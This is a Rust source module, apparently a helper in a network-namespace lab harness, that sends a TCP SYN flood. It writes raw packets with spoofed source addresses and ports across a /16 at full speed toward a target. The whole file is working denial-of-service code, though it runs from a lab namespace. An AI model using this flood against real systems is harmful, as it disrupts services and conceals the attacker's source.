//! Sends a TCP SYN flood in which every packet has a different source address and port.

use std::{
    net::{Ipv4Addr, SocketAddr, SocketAddrV4},
    time::{Duration, Instant},
};

use anyhow::{Context, Result};
use etherparse::PacketBuilder;
use naru_lab::NetNs;
use socket2::{Domain, Protocol, Socket, Type};

/// The protocol number of a raw socket whose sender supplies the IP header.
const IPPROTO_RAW: i32 = 255;
/// The first spoofed source address. Each address is used with 32,768 source ports.
const FIRST_SOURCE_ADDRESS: Ipv4Addr = Ipv4Addr::new(10, 64, 0, 0);
const PORTS_PER_ADDRESS: u32 = 1 << 15;
/// Maximum number of distinct source address and port pairs, which fill a /16.
const MAX_SOURCES: u32 = 1 << 31;
/// Number of packets sent between two checks of the clock.
const PACKETS_PER_CLOCK_CHECK: u32 = 256;

/// Sends SYNs from the namespace `from` for `duration`, as fast as one core can. Returns the number
/// of packets sent.
pub(super) fn flood_from_namespace(
    from: &NetNs,
    to: SocketAddrV4,
    duration: Duration,
) -> Result<u32> {
    from.run_inside(|| send_syns(to, duration))?
}

fn send_syns(to: SocketAddrV4, duration: Duration) -> Result<u32> {
    let socket = Socket::new(Domain::IPV4, Type::RAW, Some(Protocol::from(IPPROTO_RAW)));
    let socket = socket.context("opening a raw socket")?;
    socket.connect(&SocketAddr::V4(to).into())?;
    let start = Instant::now();
    let (mut packet, mut sent) = (Vec::new(), 0_u32);
    while start.elapsed() < duration && sent < MAX_SOURCES {
        for _ in 0..PACKETS_PER_CLOCK_CHECK {
            // Multiplying by an odd constant visits each source exactly once, in pseudo-random
            // order.
            let client = sent.wrapping_mul(0x9e37_79b1) % MAX_SOURCES;
            let source =
                Ipv4Addr::from(u32::from(FIRST_SOURCE_ADDRESS) + client / PORTS_PER_ADDRESS);
            let port = (1024 + client % PORTS_PER_ADDRESS) as u16;
            let ip = PacketBuilder::ipv4(source.octets(), to.ip().octets(), 64);
            packet.clear();
            ip.tcp(port, to.port(), 0, u16::MAX)
                .syn()
                .write(&mut packet, &[])?;
            socket.send(&packet).context("sending a SYN")?;
            sent += 1;
        }
    }
    Ok(sent)
}
